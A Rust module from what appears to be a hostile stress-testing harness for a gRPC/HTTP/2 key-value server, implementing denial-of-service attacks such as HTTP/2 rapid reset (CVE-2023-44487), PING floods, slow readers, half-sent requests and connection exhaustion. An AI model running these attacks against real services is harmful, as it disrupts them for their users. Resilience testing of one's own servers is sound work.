//! Attacks with connections and streams.

use super::data::{BIG_VALUE_BYTES, HOT_KEY, STORED};
use crate::{
    client::{
        grpc::{Connection, frame},
        requests::*,
    },
    hostile::attacker::Attacker,
};
use anyhow::{Context, Result, bail};
use prost::Message;
use std::time::Duration;
use tokio::{
    io::{self, AsyncReadExt, AsyncWriteExt},
    time::sleep,
};

/// The client's preface with an empty SETTINGS frame (RFC 9113 §3.4).
const PREFACE: &[u8] = b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n\0\0\0\x04\0\0\0\0\0";

/// A PING frame (RFC 9113 §6.7).
const PING: &[u8] = b"\0\0\x08\x06\0\0\0\0\0holdfast";

const PINGS_PER_WRITE: usize = 500;

const CLOSE_POLL_INTERVAL: Duration = Duration::from_secs(1);

/// Keeps the connection open, and returns an error when the server has closed it.
async fn hold(connection: &mut Connection) -> Result<()> {
    while connection.is_open().await {
        sleep(CLOSE_POLL_INTERVAL).await;
    }
    bail!("the server closed the connection")
}

/// Sends requests, and reads only the headers of their responses.
pub(super) fn leave_unread(
    attacker: &Attacker,
    connections: usize,
    streams: usize,
    path: &'static str,
    request: &impl Message,
) {
    let request = frame(request);
    attacker
        .with_small_window()
        .repeat(connections, streams, async move |attacker, connection| {
            let stream = connection
                .start(path, request.clone(), path != WATCH)
                .await?;
            let _unread = stream.begin().await?;
            attacker.count_ok();
            hold(connection).await
        });
}

pub(super) fn slow_readers(attacker: &Attacker) {
    leave_unread(attacker, 1_000, 4_000, RANGE, &get(HOT_KEY));
}

pub(super) fn open_range_streams(attacker: &Attacker) {
    leave_unread(attacker, 200, 2_000, RANGE_STREAM, &list(STORED));
}

/// Sends large puts without their last byte, so that the requests never become complete.
pub(super) fn half_sent(attacker: &Attacker, connections: usize) {
    let mut request = frame(&put(HOT_KEY, &random_value(BIG_VALUE_BYTES)));
    request.truncate(request.len() - 1);
    attacker.repeat(connections, 2_000, async move |attacker, connection| {
        let stream = connection.start(PUT, request.clone(), false).await?;
        attacker.count_ok();
        stream.finish().await
    });
}

/// The work of reset streams escapes every limit on open streams (CVE-2023-44487).
pub(super) fn canceled_reads(attacker: &Attacker) {
    let request = frame(&list(STORED));
    attacker.repeat(32, 256, async move |_, connection| {
        let _reset_on_drop = connection.start(RANGE, request.clone(), true).await?;
        sleep(Duration::from_millis(5)).await;
        Ok(())
    });
}

/// Pings cost the server time, but are no requests (CVE-2019-9512).
pub(super) fn pings(attacker: &Attacker) {
    let pings = PING.repeat(PINGS_PER_WRITE);
    attacker.repeat_dialing(16, async move |attacker, dialer| {
        let (mut reader, mut writer) = io::split(dialer.dial().await?);
        let write = async {
            writer.write_all(PREFACE).await?;
            loop {
                writer.write_all(&pings).await?;
                (0..PINGS_PER_WRITE).for_each(|_| attacker.count_ok());
            }
        };
        let mut sink = io::sink();
        let result = tokio::select! {
            result = write => result,
            result = io::copy(&mut reader, &mut sink) => result,
        };
        result.context("cannot send pings")?;
        bail!("the server closed the connection")
    });
}

/// Connects, reads a key and disconnects, in many loops at once.
pub(super) fn storm(attacker: &Attacker) {
    attacker.repeat_dialing(500, async |attacker, dialer| {
        let mut connection = Connection::open(dialer).await?;
        connection.execute(RANGE, frame(&get(HOT_KEY))).await?;
        attacker.count_ok();
        Ok(())
    });
}

/// Opens more connections than the default of `--max-connections`.
pub(super) fn idle(attacker: &Attacker) {
    const CONNECTIONS: usize = 10_500;
    attacker.build_up(CONNECTIONS);
    attacker.repeat(CONNECTIONS, CONNECTIONS, async |attacker, connection| {
        connection.execute(RANGE, frame(&get(HOT_KEY))).await?;
        attacker.count_ok();
        hold(connection).await
    });
}

/// Opens more connections than the default of `--max-pending-handshakes`.
pub(super) fn silent(attacker: &Attacker) {
    attacker.repeat_dialing(3_000, async |attacker, dialer| {
        let mut stream = dialer.dial_tcp().await?;
        attacker.count_ok();
        stream
            .read_u8()
            .await
            .context("cannot keep the connection")?;
        Ok(())
    });
}
